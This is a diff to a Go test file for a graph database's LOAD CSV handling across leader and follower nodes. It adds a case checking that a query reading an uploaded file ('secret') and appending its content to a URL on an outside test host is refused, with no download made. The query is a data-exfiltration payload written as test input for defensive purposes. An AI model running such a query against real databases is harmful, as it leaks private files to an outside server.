@@ -66,6 +66,17 @@ func TestLoadCSV_FilesComeFromTheNodeThatWasAsked(t *testing.T) {
 	if _, err := askAs(leader, apitest.Authenticate(t, leader, key), statement.Request{Query: create}); code(err) != refusal.QuerySemantic {
 		t.Errorf("on the leader, which has no such file: got %v", err)
 	}
+	leaking, sent := statement.Request{Query: "LOAD CSV FROM 'file:///s' AS r LOAD CSV FROM '" + host.URL + "/?v=' + r[0] AS x RETURN x"}, false
+	leaking.Uploads = func() (string, io.Reader, error) {
+		if sent {
+			return "", nil, io.EOF
+		}
+		sent = true
+		return "file:///s", strings.NewReader("secret\n"), nil
+	}
+	if _, err := askAs(follower, apitest.Authenticate(t, follower, key), leaking); code(err) != refusal.QuerySemantic || downloads.Load() != 0 {
+		t.Errorf("a URL with the content of an uploaded file: got %v after %d downloads", err, downloads.Load())
+	}
 	missing := statement.Request{Query: "UNWIND ['a', 'b'] AS name LOAD CSV FROM 'file:///' + name + '.csv' AS r CREATE (:A)"}
 	if _, err := askAs(follower, apitest.Authenticate(t, follower, key), missing); code(err) != refusal.QuerySemantic || !strings.Contains(err.Error(), "b.csv") {
 		t.Errorf("a file that the leader asks the follower for in vain: got %v", err)
